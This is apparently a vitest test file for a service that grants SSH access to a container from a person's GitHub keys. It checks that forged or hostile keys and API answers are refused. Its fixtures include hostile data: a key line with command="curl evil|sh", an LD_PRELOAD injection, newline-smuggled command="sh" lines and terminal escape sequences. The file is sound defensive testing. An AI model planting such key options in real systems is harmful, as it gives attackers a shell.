import { expect } from 'vitest';
import { dss, ed25519, lineOf, mpint, rsa, skEd25519, str } from '../support/platforms/github-keys.ts';
import { listen } from '../support/platforms/loopback.ts';
import { attacksOn, type Scenario } from './attack.ts';

/**
 * What GitHub, or who sits between us and it, says of somebody's keys. Alice's account there was taken over: every key would
 * open CT 103 to whoever wrote it.
 */
const attack = attacksOn({ ssh: true });
const API = '/api/v3/users/alice-hub';
const GRANT = 'ssh grant person:@alice vmid:103';
const ed = ed25519('mallory');
const blob = Buffer.from(ed.split(' ')[1]!, 'base64');

/** Alice shows these keys, and Oscar wants to let her in. */
async function shows({ world, says }: Scenario, keys: readonly string[], ...told: string[]): Promise<void> {
  world.github.change('alice-hub', ...keys);
  const card = await says('oscar', GRANT, 'alice-hub', ...told);
  expect(card).not.toContain('Requested by');
  expect(await world.store.requests({ states: ['waiting'] })).toEqual([]);
}

const bad: Readonly<Record<string, readonly [string | readonly string[], string]>> = {
  'a command before a key is not taken over': [`command="curl evil|sh" ${ed}`, 'options'],
  'an environment before a key is not taken over': [`environment="LD_PRELOAD=/tmp/x" ${ed}`, 'options'],
  'a key that calls itself an authority for others is none': [
    `cert-authority ${ed}`,
    'this type of key is not accepted',
  ],
  'a line break in a key does not bring a second line along': [`${ed}\ncommand="sh" ${ed}`, 'line breaks'],
  'a carriage return neither': [`${ed}\rcommand="sh" ${ed}`, 'line breaks'],
  'a line separator of Unicode neither': [`${ed}\u2028${ed}`, 'line breaks'],
  'a comment with an escape sequence is not shown to a terminal': [`${ed} \u001b]0;pwned\u0007`, 'control characters'],
  'RSA that can be broken is not taken': [rsa(1024), '1024 bits can be broken'],
  'RSA that is weak is not taken': [rsa(2048), '2048 bits is weak'],
  'RSA with the exponent 1, which anybody can sign for, is not taken': [rsa(3072, 'n', Buffer.from([1])), 'exponent'],
  'DSA is not taken': [dss(), 'DSA'],
  'a key that says one type outside and another inside is not taken': [lineOf('ssh-rsa', blob), 'type inside'],
  'bytes behind a key are not taken along': [
    lineOf('ssh-ed25519', Buffer.concat([blob, Buffer.from('x')])),
    'bytes follow',
  ],
  'a length that lies does not read beyond the key': [
    lineOf('ssh-ed25519', Buffer.concat([str('ssh-ed25519'), Buffer.from([255, 255, 255, 255])])),
    'cut off',
  ],
  'a hardware key made to log in to a bank is not taken': [
    skEd25519('m', 'https://bank.example'),
    'another purpose, not SSH',
  ],
  'a number in a key that is padded to look like another is not taken': [
    lineOf('ssh-rsa', Buffer.concat([str('ssh-rsa'), mpint(Buffer.from([1, 0, 1])), str(Buffer.alloc(385))])),
    'padded',
  ],
  'a second spelling of the same key is no key': [`${ed}=`, 'base64 is not valid'],
  'a certificate is no key of a person': [`ssh-ed25519-cert-v01@openssh.com ${ed.split(' ')[1]}`, 'certificate'],
  'a key longer than any is not read': [`ssh-ed25519 ${'A'.repeat(100_000)}`, 'too long'],
};
for (const [sentence, [key, why]] of Object.entries(bad))
  attack(sentence, (scenario) => shows(scenario, typeof key === 'string' ? [key] : key, why));

const answers: Readonly<Record<string, readonly [path: string, answer: object, ...told: string[]]>> = {
  'an answer about somebody else’s login does not name the wrong person': [
    API,
    { status: 200, json: { login: 'mallory', id: 1, type: 'User' } },
    'cannot be read',
  ],
  'an account id that is text is none': [
    API,
    { status: 200, json: { login: 'alice-hub', id: '1001', type: 'User' } },
    'cannot be read',
  ],
  'an organization is nobody to let in': [
    API,
    { status: 200, json: { login: 'alice-hub', id: 1001, type: 'Organization' } },
    'not a person on GitHub but an organization',
  ],
  'a login that belongs to somebody else by now lets nobody in': [
    API,
    { status: 200, json: { login: 'alice-hub', id: 666, type: 'User' } },
    'somebody else',
  ],
  'keys that are no list are no keys': [`${API}/keys`, { status: 200, json: { key: ed } }, 'cannot be read'],
  'a page with a thousand keys more than a page has is not read': [
    `${API}/keys`,
    { status: 200, json: Array.from({ length: 1100 }, (_, id) => ({ id, key: ed })) },
    'cannot be read',
  ],
  'a list without an end is given up': [
    `${API}/keys`,
    { status: 200, json: [{ id: 1, key: ed }], headers: { link: '<x>; rel="next"' } },
    'more than 1000 keys',
  ],
};
for (const [sentence, [path, answer, ...told]] of Object.entries(answers))
  attack(sentence, async ({ world, says }) => {
    const { github } = world;
    github.change('alice-hub', ed25519('alice'));
    github.instead.set(path, answer as never);
    // The page beside the API must not save the attacker.
    github.down.add('web');
    try {
      await says('oscar', GRANT, ...told);
      expect(await world.store.requests({ states: ['waiting'] })).toEqual([]);
    } finally {
      github.instead.clear();
      github.down.clear();
    }
  });

attack('a redirect leads to no other host, where another list of keys lies', async ({ world, says }) => {
  const asked: string[] = [];
  const elsewhere = await listen(({ path }) => {
    asked.push(path);
    return { status: 200, json: [{ id: 1, key: ed }] };
  });
  const location = `http://127.0.0.1:${elsewhere.port}/keys`;
  for (const path of [`${API}/keys`, '/alice-hub.keys'])
    world.github.instead.set(path, { status: 302, text: '', headers: { location } });
  try {
    await says('oscar', GRANT, 'alice-hub', '302');
    expect(asked).toEqual([]);
    expect(await world.store.requests({ states: ['waiting'] })).toEqual([]);
  } finally {
    world.github.instead.clear();
    await elsewhere.close();
  }
});
